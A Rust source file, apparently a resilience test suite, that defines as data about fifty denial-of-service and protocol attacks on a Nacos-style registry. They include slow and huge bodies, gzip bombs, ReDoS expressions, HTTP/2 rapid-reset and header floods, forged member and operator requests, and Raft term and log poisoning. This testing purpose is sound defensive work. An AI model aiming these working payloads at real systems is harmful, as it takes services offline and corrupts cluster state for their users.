//! The attacks, as data. [`super::attack`] runs them.

use std::net::SocketAddr;

use prost::Message as _;

use super::attack::Host::{Member, Stranger};
use super::attack::Port::{Grpc, Http, Raft};
use super::attack::Send::{Each, Same};
use super::attack::Then::{Drip, Hold, Read, ReadNothing, Reset};
use super::attack::{Attack, Place};
use super::message::{
    FORM, JSON, call, datum, frame, get, grpc, grpc_client, grpc_headers, gzip_of_zeros, head, http2, pipelined,
    with_body,
};
use crate::client::grpc::{Message, REQUEST_PATH};
use crate::client::raft::GROUP;
use crate::client::raft::message::{AppendEntriesRequest, RequestVoteRequest, WriteRequest};

const MIB: usize = 1 << 20;

/// Defaults for attacks on the HTTP port.
const HTTP: Attack = Attack {
    name: "",
    does: "",
    why: "",
    port: Http,
    from: Stranger,
    connections: 4,
    send: Same(|_| Vec::new()),
    then: Read,
};

/// Defaults for attacks on the consensus port.
const RAFT: Attack = Attack { port: Raft, from: Member, ..HTTP };

/// Defaults for attacks on the port for gRPC clients.
const GRPC: Attack = Attack { port: Grpc, connections: 16, ..HTTP };

/// Every attack, in the order in which they are made.
pub(crate) const ATTACKS: &[Attack] = &[
    // === bodies and heads ===
    Attack {
        name: "form-names",
        does: "forms of 2 MiB with 349,000 different names",
        why: "a parser that compares each name with all others takes minutes",
        send: Same(|_| with_body("POST ns/instance", FORM, &distinct_names(2 * MIB))),
        ..HTTP
    },
    Attack {
        name: "form-values",
        does: "PUT forms of 4 MiB with one name and 500,000 different values",
        why: "values of one name are put in Java's hash order; only POST forms are bounded officially",
        send: Same(|_| {
            let values = (0..500_000).map(|at| format!("a={at:05x}&")).collect::<String>();
            with_body("PUT ns/instance", FORM, values.as_bytes())
        }),
        ..HTTP
    },
    Attack {
        name: "multipart-boundary",
        does: "multipart bodies of 2 MiB that nearly match a boundary of 6 KiB everywhere",
        why: "a naive search compares the boundary at each byte",
        send: Same(|_| {
            let content_type = format!("multipart/form-data; boundary={}b", "-".repeat(6000));
            with_body("POST ns/instance", &content_type, &vec![b'-'; 2 * MIB])
        }),
        ..HTTP
    },
    Attack {
        name: "huge-bodies",
        does: "bodies of 60 MiB over 40 connections",
        why: "2.4 GB when every body is held in memory",
        connections: 40,
        send: Same(|_| with_body("PUT ns/distro/datum", JSON, &vec![b' '; 60 * MIB])),
        ..HTTP
    },
    Attack {
        name: "stalled-bodies",
        does: "bodies of 3 MiB that stop short of their last byte, over 1,000 connections",
        why: "3 GB for as long as a slow client is waited for",
        connections: 1000,
        send: Same(|_| {
            let mut request = with_body("POST ns/instance", FORM, &vec![b'a'; 3 * MIB]);
            request.pop();
            request
        }),
        then: Hold,
        ..HTTP
    },
    Attack {
        name: "slow-bodies",
        does: "bodies of 4 MB that arrive a byte at a time after their first quarter, over 2,000 connections",
        why: "each holds a connection and 1 MB, and a thread where a thread serves a connection",
        connections: 2000,
        send: Same(|_| {
            let mut request = head("POST ns/instance", "Content-Length: 4000000\r\n");
            request.extend_from_slice(&vec![b'a'; 1_000_000]);
            request
        }),
        then: Drip(b'a'),
        ..HTTP
    },
    Attack {
        name: "slow-heads",
        does: "heads that arrive a byte at a time, over 2,000 connections",
        why: "Slowloris",
        connections: 2000,
        send: Same(|_| b"GET /nacos/v1/ns/instance/list HTTP/1.1\r\nHost: x\r\nX-A: ".to_vec()),
        then: Drip(b'a'),
        ..HTTP
    },
    Attack {
        name: "header-flood",
        does: "heads without end, a short header after the other",
        why: "each header is an entry in a table before the head is known to be too long",
        connections: 16,
        send: Same(|_| {
            let headers = (0..100_000).map(|at| format!("x{at}: y\r\n")).collect::<String>();
            head("GET ns/instance/list?serviceName=s", &headers)
        }),
        ..HTTP
    },
    Attack {
        name: "chunk-flood",
        does: "bodies in chunks of one byte, each with an extension of 1,000 bytes",
        why: "a megabyte of traffic and a thousand reads for each kilobyte of body",
        connections: 16,
        send: Same(|_| {
            let mut request = head("POST ns/instance", "Transfer-Encoding: chunked\r\n");
            request.extend(format!("1;{}\r\na\r\n", "e".repeat(1000)).repeat(5000).into_bytes());
            request.extend_from_slice(b"0\r\n\r\n");
            request
        }),
        ..HTTP
    },
    Attack {
        name: "gzip-bomb",
        does: "256 KiB that unpack to 256 MiB, as an instance list and as a form",
        why: "members send `Content-Encoding: gzip`; whoever believes it unpacks",
        connections: 8,
        send: Same(|_| {
            let bomb = gzip_of_zeros(256 * MIB);
            let length = format!("Content-Encoding: gzip\r\nContent-Length: {}\r\n", bomb.len());
            let of = |request, content_type| {
                let mut bytes = head(request, &format!("Content-Type: {content_type}\r\n{length}"));
                bytes.extend_from_slice(&bomb);
                bytes
            };
            pipelined([of("PUT ns/distro/datum", JSON), of("POST ns/instance", FORM)].into_iter())
        }),
        ..HTTP
    },
    // === connections ===
    Attack {
        name: "idle-connections",
        does: "7,000 connections that say nothing",
        why: "a port that closes for everybody when its connections are used up",
        connections: 7000,
        send: Same(|_| Vec::new()),
        then: Hold,
        ..HTTP
    },
    Attack {
        name: "connect-and-reset",
        does: "connections that are reset in the middle of a request, as fast as possible",
        why: "each costs an accept, a task and a budget that must be given back",
        connections: 64,
        send: Same(|_| head("POST ns/instance?serviceName=s", "Content-Length: 10\r\n")),
        then: Reset,
        ..HTTP
    },
    Attack {
        name: "reads-nothing",
        does: "500 connections that ask for a list of 1 MB again and again and read no answer",
        why: "answers pile up in memory, and connections stay for ever",
        connections: 500,
        send: Each(|_, turn| match turn {
            0 => large_instance("hostile-large", 0, MIB),
            _ => get("ns/instance/list?serviceName=hostile-large").repeat(20),
        }),
        then: ReadNothing,
        ..HTTP
    },
    // === values ===
    Attack {
        name: "deep-json",
        does: "a million opening brackets as a heartbeat, a selector and an instance list",
        why: "a reader that calls itself for each bracket ends its process",
        from: Member,
        send: Same(|_| {
            let deep = "[".repeat(MIB);
            let nested = format!("{}1", r#"{"metadata":"#.repeat(80_000));
            let of = |name: &str, text: &str| format!("serviceName=s&{name}={text}").into_bytes();
            let requests = [
                with_body("PUT ns/instance/beat", FORM, &of("beat", &nested)),
                with_body("POST ns/service", FORM, &of("selector", &deep)),
                with_body("PUT ns/distro/datum", JSON, deep.as_bytes()),
                with_body("PUT ns/distro/checksum?source=127.0.0.1:1", JSON, nested.as_bytes()),
                with_body("POST core/cluster/report", JSON, nested.as_bytes()),
            ];
            pipelined(requests.into_iter())
        }),
        ..HTTP
    },
    Attack {
        name: "dense-json",
        does: "millions of zeros in JSON, in the place of a status report, a member's report and the keys of a pull",
        why: "a zero and its comma are two bytes, and seventy as a parsed value",
        send: Same(|_| {
            let zeros = format!(r#"{{"extendInfo":{{"a":[{}0]}}}}"#, "0,".repeat(4 * MIB));
            let requests = ["POST ns/service/status", "POST core/cluster/report", "GET ns/distro/datum"];
            pipelined(requests.into_iter().map(|request| with_body(request, JSON, zeros.as_bytes())))
        }),
        ..HTTP
    },
    Attack {
        name: "null-metadata",
        does: "metadata of 40,000 entries, all of which are taken back",
        why: "each null takes an entry out of the middle of a table, which moves those behind it",
        send: Same(|_| {
            let entries = |value: &str| (0..40_000).map(|at| format!(r#""{at}":{value},"#)).collect::<String>();
            let metadata = format!(r#"{{{}{}"a":1}}"#, entries("1"), entries("null"));
            let form = format!("serviceName=hostile-null&ip=10.6.0.1&port=1&metadata={metadata}");
            with_body("POST ns/instance", FORM, form.as_bytes())
        }),
        ..HTTP
    },
    Attack {
        name: "selector-labels",
        does: "selectors with 20,000 different labels",
        why: "whoever looks for each label among the others needs minutes",
        send: Same(|_| {
            let label = |at| format!("CONSUMER.label.{at}=PROVIDER.label.{at}%2526");
            let labels = (0..20_000).map(label).collect::<String>();
            let selector = format!(r#"{{"type":"label","expression":"{labels}"}}"#);
            with_body("POST ns/service", FORM, format!("serviceName=hostile-labels&selector={selector}").as_bytes())
        }),
        ..HTTP
    },
    Attack {
        name: "metadata-batches",
        does: "1 MB of metadata for each of 1,000 instances at once, and one instance named 30,000 times",
        why: "one request multiplies its size by the number of instances",
        send: Each(|_, turn| match turn {
            0..10 => pipelined((0..100).map(|at| registration("hostile-batch", turn * 100 + at))),
            _ => {
                let again = r#"{"ip":"10.8.0.1","port":1},"#.repeat(30_000);
                let names = (0..30_000).map(|at| format!("{at}=1,")).collect::<String>();
                let of = |form: String| with_body("PUT ns/instance/metadata/batch", FORM, form.as_bytes());
                let service = "serviceName=DEFAULT_GROUP@@hostile-batch";
                let requests = [
                    of(format!("{service}&consistencyType=ephemeral&metadata=a%3D{}", "x".repeat(1_000_000))),
                    of(format!("{service}&instances=[{again}]&metadata={names}")),
                ];
                pipelined(requests.into_iter())
            }
        }),
        ..HTTP
    },
    Attack {
        name: "huge-numbers",
        does: "numbers of a million digits, and the ends of every range, as port, weight, page and timeout",
        why: "overflows, and parsers that take quadratic time",
        send: Same(|_| {
            let digits = "9".repeat(MIB);
            let beat = format!(r#"serviceName=s&beat={{"ip":"1.1.1.1","port":{digits},"weight":1e999999}}"#);
            let edges = ["2147483647", "-2147483648", "9223372036854775807", "1e308", "NaN", "-0"];
            let edges = edges.into_iter().flat_map(|edge| {
                let timeout = format!("%7B%22preserved.heart.beat.timeout%22:%22{edge}%22%7D");
                [
                    get(&format!("ns/catalog/services?pageNo={edge}&pageSize={edge}")),
                    get(&format!("ns/service/list?pageNo={edge}&pageSize={edge}")),
                    with_body(
                        "POST ns/instance",
                        FORM,
                        format!("serviceName=hostile-edge&ip=1.1.1.1&port=1&weight={edge}&metadata={timeout}")
                            .as_bytes(),
                    ),
                ]
            });
            pipelined([with_body("PUT ns/instance/beat", FORM, beat.as_bytes())].into_iter().chain(edges))
        }),
        ..HTTP
    },
    Attack {
        name: "regular-expressions",
        does: "searches for service names by expressions that are costly to compile or to match",
        why: "Nacos takes a regular expression from anybody",
        connections: 8,
        send: Each(|_, turn| match turn {
            0 => pipelined((0..50).map(|at| registration(&format!("{}{at}", "a".repeat(200)), 1))),
            _ => pipelined(
                ["(a%2B)%2B%24", "(a%7C%5Cw%7Ba,aa%7D)*b", "((%5Cw%7B50%7D)%7B50%7D)%7B9%7D", "(.*a)%7B25%7D"]
                    .iter()
                    .map(|expression| get(&format!("ns/service/names?expr={expression}"))),
            ),
        }),
        ..HTTP
    },
    Attack {
        name: "huge-pages",
        does: "pages of 2,147,483,647 services and instances, while there are thousands",
        why: "the whole registry in one answer, for one short request",
        connections: 16,
        send: Each(|_, turn| match turn {
            0..50 => pipelined((0..100).map(|at| registration(&format!("hostile-page-{turn}-{at}"), 1))),
            _ => pipelined((0..10).map(|at| match at % 3 {
                0 => get("ns/catalog/services?pageNo=1&pageSize=2147483647&withInstances=true"),
                1 => get("ns/service/list?pageNo=1&pageSize=2147483647"),
                _ => get("ns/service/subscribers?serviceName=h&pageNo=1&pageSize=2147483647&aggregation=true"),
            })),
        }),
        ..HTTP
    },
    Attack {
        name: "repeated-names",
        does: "a list of one cluster named 50,000 times, and a pull of two lists named 20,000 times each",
        why: "what is named twice is answered twice: gigabytes for half a megabyte",
        connections: 8,
        send: Each(|_, turn| match turn {
            0 => pipelined(["Aa", "BB"].iter().map(|service| large_instance(service, 0, 100_000))),
            _ => {
                let key = "com.alibaba.nacos.naming.iplist.ephemeral.public##DEFAULT_GROUP@@";
                let keys = format!(r#"{{"keys":"{}"}}"#, format!("{key}Aa,{key}BB,").repeat(20_000));
                let clusters = "DEFAULT,".repeat(50_000);
                let requests = [
                    get(&format!("ns/instance/list?serviceName=Aa&clusters={clusters}")),
                    with_body("GET ns/distro/datum", JSON, keys.as_bytes()),
                ];
                pipelined(requests.into_iter())
            }
        }),
        ..HTTP
    },
    // === what members say, said by others ===
    Attack {
        name: "datums",
        does: "asks for everything that the node replicates, on 32 connections",
        why: "whole registries are rendered at once, for anybody",
        connections: 32,
        send: Each(|_, turn| match turn {
            0..50 => pipelined((0..100).map(|at| registration(&format!("hostile-datum-{turn}-{at}"), 1))),
            _ => pipelined((0..5).map(|_| get("ns/distro/datums"))),
        }),
        ..HTTP
    },
    Attack {
        name: "wrong-datums",
        does: "empty lists for the services of the normal client, pushed as if by a member",
        why: "one request takes a live service away from all its consumers",
        send: Same(|_| {
            let lists: Vec<String> = super::neighbour::services().map(|name| datum(&name, 0)).collect();
            let body = format!("{{{}}}", lists.join(","));
            pipelined((0..10).map(|_| with_body("PUT ns/distro/datum", JSON, body.as_bytes())))
        }),
        ..HTTP
    },
    Attack {
        name: "giant-lists",
        does: "a list of 50,000 instances from the future, pushed from a member's host",
        why: "read, sorted, hashed and pushed as a whole",
        from: Member,
        connections: 2,
        send: Same(|_| {
            with_body("PUT ns/distro/datum", JSON, format!("{{{}}}", datum("hostile-giant", 50_000)).as_bytes())
        }),
        ..HTTP
    },
    Attack {
        name: "foreign-checksums",
        does: "checksums of 10,000 services that other hosts are said to have",
        why: "the node calls these hosts, with the cluster's identity in its requests",
        connections: 8,
        send: Each(|_, turn| {
            let sum = |at| format!(r#""com.alibaba.nacos.naming.iplist.ephemeral.public##DEFAULT_GROUP@@s{at}":"0""#);
            let sums = (0..10_000).map(sum).collect::<Vec<_>>().join(",");
            let source = format!("PUT ns/distro/checksum?source=127.0.0.{}:{}", turn % 250 + 3, 1000 + turn % 50_000);
            with_body(&source, JSON, format!("{{{sums}}}").as_bytes())
        }),
        ..HTTP
    },
    Attack {
        name: "usurper",
        does: "speaks as an operator and as a member: server down, everybody leaves, another leader",
        why: "members and clients share a port",
        connections: 2,
        send: Same(|place| {
            let report = format!(r#"{{"ip":"127.0.0.1","port":1,"state":"DOWN","address":"{}"}}"#, place.address);
            let names = (0..2000).map(|at| format!(r#""nobody{at}.invalid:8848","#)).collect::<String>();
            let leave = format!(r#"[{names}"{}"]"#, place.address);
            let requests = [
                head("PUT ns/operator/switches?entry=overriddenServerStatus&value=DOWN", "Content-Length: 0\r\n"),
                head("PUT ns/operator/switches?entry=distroEnabled&value=false", "Content-Length: 0\r\n"),
                with_body("POST core/cluster/report", JSON, report.as_bytes()),
                with_body("POST core/cluster/server/leave", JSON, leave.as_bytes()),
                with_body("POST core/ops/raft", JSON, br#"{"command":"removePeer","value":"127.0.0.1:1"}"#),
                with_body("POST ns/service/status", JSON, br#"{"statuses":"{}","clientIP":"1"}"#),
            ];
            pipelined(requests.into_iter())
        }),
        ..HTTP
    },
    // === many of everything ===
    Attack {
        name: "many-services",
        does: "50,000 new services, each with a request of its own, as fast as possible",
        why: "every service is an entry in a dozen tables",
        connections: 16,
        // A faster machine must not make the node hold more.
        send: Each(|_, turn| pipelined((0..100).map(|at| registration(&format!("hostile-{}-{at}", turn % 500), 1)))),
        ..HTTP
    },
    Attack {
        name: "many-instances",
        does: "a new instance of one service with each request, and its list in between",
        why: "each change of a service costs as much as the service is large",
        connections: 16,
        send: Each(|_, turn| {
            pipelined((0..100).map(|at| match at {
                99 => get("ns/instance/list?serviceName=hostile-many"),
                _ => registration("hostile-many", turn * 100 + at),
            }))
        }),
        ..HTTP
    },
    Attack {
        name: "large-metadata",
        does: "new instances with 1 MiB of metadata each",
        why: "2 MiB of form become instances that stay",
        send: Each(|_, turn| large_instance(&format!("hostile-metadata-{}", turn % 100), turn, MIB)),
        ..HTTP
    },
    Attack {
        name: "persistent-instances",
        does: "new persistent instances, each of which is to be checked over TCP",
        why: "every one is an entry of the log on disk, and a check for ever",
        connections: 16,
        send: Each(|_, turn| {
            let request = format!(
                "POST ns/instance?serviceName=hostile-kept-{}&ip=127.0.0.2&port={}&ephemeral=false",
                turn % 100,
                turn % 60_000 + 1
            );
            pipelined(std::iter::once(head(&request, "Content-Length: 0\r\n")))
        }),
        ..HTTP
    },
    // === push ===
    Attack {
        name: "silent-subscribers",
        does: "thousands of subscribers that acknowledge nothing, of a service that changes all the time",
        why: "every packet is kept and sent twice; nobody else is pushed meanwhile",
        connections: 16,
        send: Each(|place, turn| {
            let silent = place.silent;
            pipelined((0..50).map(move |at| match at {
                49 => registration("hostile-pushed", turn % 1000),
                _ => subscription("hostile-pushed", "", silent, &format!("Nacos-Java-Client:v1.4.{turn}{at}")),
            }))
        }),
        ..HTTP
    },
    Attack {
        name: "many-subscriptions",
        does: "subscriptions with 6 KiB of made-up clusters each, as many as fit",
        why: "subscribers are kept in memory, and one host could use up the place of all others",
        connections: 16,
        send: Each(|place, turn| {
            let silent = place.silent;
            pipelined((0..20).map(move |at| {
                let clusters = format!("{turn}-{at}-{}", "c".repeat(6000));
                subscription("hostile-subscribed", &clusters, silent, "Nacos-Java-Client:v1.4.1")
            }))
        }),
        ..HTTP
    },
    // === the raft port ===
    Attack {
        name: "raft-idle-connections",
        does: "1,000 connections to the raft port that say nothing",
        why: "a port scanner cuts the members off each other",
        from: Stranger,
        connections: 1000,
        send: Same(|_| Vec::new()),
        then: Hold,
        ..RAFT
    },
    Attack {
        name: "raft-half-handshakes",
        does: "1,000 connections from a member's host that begin HTTP/2 and say no more",
        why: "no timer runs before a handshake is complete",
        connections: 1000,
        send: Same(|_| http2().into_iter().take(30).collect()),
        then: Hold,
        ..RAFT
    },
    Attack {
        name: "raft-rapid-reset",
        does: "calls that are cancelled as soon as they are made",
        why: "CVE-2023-44487: work is begun that no limit on streams counts",
        connections: 8,
        send: Same(|_| rapid_reset("/com.alipay.sofa.jraft.rpc.RpcRequests$PingRequest/_call")),
        ..RAFT
    },
    Attack {
        name: "raft-header-flood",
        does: "headers that are continued without end",
        why: "CVE-2024-27316: they are collected until memory ends",
        connections: 8,
        send: Same(|_| endless_headers()),
        ..RAFT
    },
    Attack {
        name: "raft-last-term",
        does: "a vote for the last term there is, asked for from a member's host",
        why: "whoever takes it over can never elect anybody again, also after a restart",
        send: Same(|place| grpc(&vote(place, i64::MAX), &[])),
        ..RAFT
    },
    Attack {
        name: "raft-other-log",
        does: "entries of a newer term in the place of committed ones, from a member's host",
        why: "a member that finds its log contradicted stops for good",
        send: Each(|place, turn| {
            let term = i64::try_from(turn).unwrap_or_default() + 1000;
            let meta = EntryMeta { term, r#type: 2, data_len: Some(2) };
            let more = Entries { entries: vec![meta], data: Some(b"{}".to_vec()) }.encode_to_vec();
            grpc(&append(place, term, 0, 1), &more)
        }),
        ..RAFT
    },
    Attack {
        name: "raft-log-positions",
        does: "entries at the end of all indices, with lengths that lie, from a member's host",
        why: "overflows, and memory for what is said to come",
        send: Each(|place, turn| {
            let lengths = [i64::MAX, i64::MIN, -1, 1 << 40];
            let length = lengths.get(usize::try_from(turn).unwrap_or_default() % lengths.len()).copied();
            let meta = EntryMeta { term: 1, r#type: 2, data_len: length };
            let more = Entries { entries: vec![meta; 100], data: Some(Vec::new()) }.encode_to_vec();
            grpc(&append(place, 2, i64::MAX - 1, i64::MAX), &more)
        }),
        ..RAFT
    },
    Attack {
        name: "raft-foreign-write",
        does: "writes to the log by a host that is no member",
        why: "every one is kept for good by all members; some stop official ones",
        from: Stranger,
        connections: 8,
        send: Same(|_| {
            let write = WriteRequest {
                group: GROUP.to_owned(),
                data: br#"{"keys":["YQ=="],"values":["YQ=="]}"#.to_vec(),
                operation: "Write".to_owned(),
                ..WriteRequest::default()
            };
            grpc(&write, &[])
        }),
        ..RAFT
    },
    // === the port for clients from 2.0 on ===
    Attack {
        name: "grpc-rapid-reset",
        does: "calls that are cancelled at once",
        why: "CVE-2023-44487: each starts work, and none counts as open",
        send: Same(|_| rapid_reset(REQUEST_PATH)),
        ..GRPC
    },
    Attack {
        name: "grpc-header-flood",
        does: "headers that are continued without end",
        why: "CVE-2024-27316: they are collected until memory ends",
        send: Same(|_| endless_headers()),
        ..GRPC
    },
    Attack {
        name: "grpc-open-calls",
        does: "250 calls that never end on each of 1,000 connections",
        why: "each call holds a task and a buffer",
        connections: 1000,
        send: Same(|_| {
            let calls = (0..250).flat_map(|at| call(2 * at + 1, REQUEST_PATH, &[0; 200], false));
            http2().into_iter().chain(calls).collect()
        }),
        then: Hold,
        ..GRPC
    },
    Attack {
        name: "grpc-tiny-frames",
        does: "a message in 60,000 frames of one byte or none, on each of 500 connections",
        why: "flow control counts only the content of frames, but each frame takes memory",
        connections: 500,
        send: Each(|_, turn| {
            let tiny = frame(0, 0, 1, if turn % 2 == 0 { b"a" } else { b"" });
            [http2(), call(1, REQUEST_PATH, &[], false), tiny.repeat(60_000)].concat()
        }),
        then: Hold,
        ..GRPC
    },
    Attack {
        name: "grpc-long-labels",
        does: "3,000 clients whose versions have 60 KB",
        why: "the labels of a client stay for as long as its connection",
        connections: 3000,
        send: Same(|_| grpc_client(&format!(r#"{{"clientVersion":"{}"}}"#, "v".repeat(60_000)), [])),
        then: Hold,
        ..GRPC
    },
    Attack {
        name: "grpc-dense-set-up",
        does: "set-ups with 30,000 zeros in the place of abilities, over 1,000 connections",
        why: "a set-up is parsed before any token is checked",
        connections: 1000,
        send: Same(|_| grpc_client(&format!(r#"{{"abilityTable":[{}0]}}"#, "0,".repeat(30_000)), [])),
        ..GRPC
    },
    Attack {
        name: "grpc-subscriptions",
        does: "200 subscriptions to different services on each of 1,000 connections",
        why: "a subscription stays for as long as its connection",
        connections: 1000,
        send: Each(|_, turn| grpc_client("{}", (0..200).map(|at| Message::subscribe(&format!("hostile-{turn}-{at}"))))),
        then: Hold,
        ..GRPC
    },
    Attack {
        name: "grpc-listeners",
        does: "1,500 listeners of different configurations on each of 500 connections",
        why: "a listener takes 35 bytes to ask for, and far more to keep",
        connections: 500,
        send: Each(|_, turn| {
            let all = (0..1500).map(|at| format!(r#"{{"dataId":"{at}","group":"{turn}"}}"#)).collect::<Vec<_>>();
            let listen = format!(r#"{{"listen":true,"configListenContexts":[{}]}}"#, all.join(","));
            grpc_client("{}", [Message::new("ConfigBatchListenRequest", listen)])
        }),
        then: Hold,
        ..GRPC
    },
    Attack {
        name: "grpc-batches",
        does: "clients that register 1,500 instances at once, and leave",
        why: "one request makes 1,500 writes, and so does the end of its connection",
        send: Each(|_, turn| {
            let all = (1..=1500).map(|port| format!(r#"{{"ip":"10.5.0.1","port":{port}}}"#)).collect::<Vec<_>>();
            let (service, all) = (turn % 100, all.join(","));
            let batch =
                format!(r#"{{"type":"batchRegisterInstance","serviceName":"hostile-{service}","instances":[{all}]}}"#);
            grpc_client("{}", [Message::new("BatchInstanceRequest", batch)])
        }),
        ..GRPC
    },
];

/// An HTTP/2 connection with calls that are cancelled at once.
fn rapid_reset(path: &str) -> Vec<u8> {
    let headers = grpc_headers(path);
    let mut bytes = http2();
    for call in 0..5000 {
        bytes.extend(frame(1, 4, 2 * call + 1, &headers));
        bytes.extend(frame(3, 0, 2 * call + 1, &8u32.to_be_bytes()));
    }
    bytes
}

/// An HTTP/2 connection with megabytes of headers for one call.
fn endless_headers() -> Vec<u8> {
    let mut bytes = http2();
    bytes.extend(frame(1, 0, 1, &grpc_headers("/x")));
    let more = frame(9, 0, 1, &[&[0, 1, b'a', 126][..], &[b'a'; 126]].concat().repeat(100));
    bytes.extend(more.repeat(500));
    bytes
}

/// A form of this many bytes, with names of five letters.
fn distinct_names(bytes: usize) -> Vec<u8> {
    (0..bytes / 6).map(|at| format!("{at:05x}&")).collect::<String>().into_bytes()
}

/// Registers instance `number` of a service; it expires when the attack is over.
fn registration(service: &str, number: u64) -> Vec<u8> {
    let (high, low, port) = (number / 250 % 250, number % 250, number / 62_500 + 1);
    let request = format!("POST ns/instance?serviceName={service}&ip=10.8.{high}.{low}&port={port}");
    head(&request, "Content-Length: 0\r\n")
}

/// Registers an instance with this much metadata.
fn large_instance(service: &str, number: u64, bytes: usize) -> Vec<u8> {
    let (high, low) = (number / 250 % 250, number % 250);
    let form = format!("serviceName={service}&ip=10.7.{high}.{low}&port=1&metadata=a%3D{}", "x".repeat(bytes));
    with_body("POST ns/instance", FORM, form.as_bytes())
}

/// Asks for a list and to be told of its changes.
fn subscription(service: &str, clusters: &str, silent: SocketAddr, agent: &str) -> Vec<u8> {
    let (ip, port) = (silent.ip(), silent.port());
    let request =
        format!("GET ns/instance/list?serviceName={service}&clusters={clusters}&clientIP={ip}&udpPort={port}");
    head(&request, &format!("User-Agent: {agent}\r\n"))
}

fn vote(place: &Place, term: i64) -> RequestVoteRequest {
    RequestVoteRequest {
        group_id: GROUP.to_owned(),
        server_id: place.raft.clone(),
        peer_id: place.raft.clone(),
        term,
        last_log_term: term,
        last_log_index: i64::MAX,
        pre_vote: false,
    }
}

fn append(place: &Place, term: i64, prev_log_index: i64, committed_index: i64) -> AppendEntriesRequest {
    AppendEntriesRequest {
        group_id: GROUP.to_owned(),
        server_id: place.raft.clone(),
        peer_id: place.raft.clone(),
        term,
        prev_log_term: i64::from(prev_log_index > 0),
        prev_log_index,
        committed_index,
    }
}

/// The fields of an `AppendEntriesRequest` that carry entries.
#[derive(Clone, PartialEq, prost::Message)]
struct Entries {
    #[prost(message, repeated, tag = "7")]
    entries: Vec<EntryMeta>,
    #[prost(bytes = "vec", optional, tag = "9")]
    data: Option<Vec<u8>>,
}

#[derive(Clone, PartialEq, prost::Message)]
struct EntryMeta {
    #[prost(int64, required, tag = "1")]
    term: i64,
    #[prost(int32, required, tag = "2")]
    r#type: i32,
    #[prost(int64, optional, tag = "4")]
    data_len: Option<i64>,
}

#[cfg(test)]
mod tests {
    use std::collections::BTreeSet;

    use super::*;
    use crate::conformance::hostile::attack::Send;

    #[test]
    fn every_attack_has_a_name_of_its_own_and_something_to_send() {
        let names: BTreeSet<_> = ATTACKS.iter().map(|it| it.name).collect();
        assert_eq!(names.len(), ATTACKS.len());
        assert!(ATTACKS.len() >= 25);
        let place = Place {
            address: "127.0.0.1:1848".into(),
            raft: "127.0.0.1:848".into(),
            silent: "127.0.0.1:9".parse().unwrap(),
        };
        for attack in ATTACKS {
            let says_something = match attack.send {
                Send::Same(bytes) => !bytes(&place).is_empty(),
                Send::Each(bytes) => [0, 60].iter().all(|turn| !bytes(&place, *turn).is_empty()),
            };
            assert!(says_something || attack.then == Hold, "{}", attack.name);
        }
    }
}
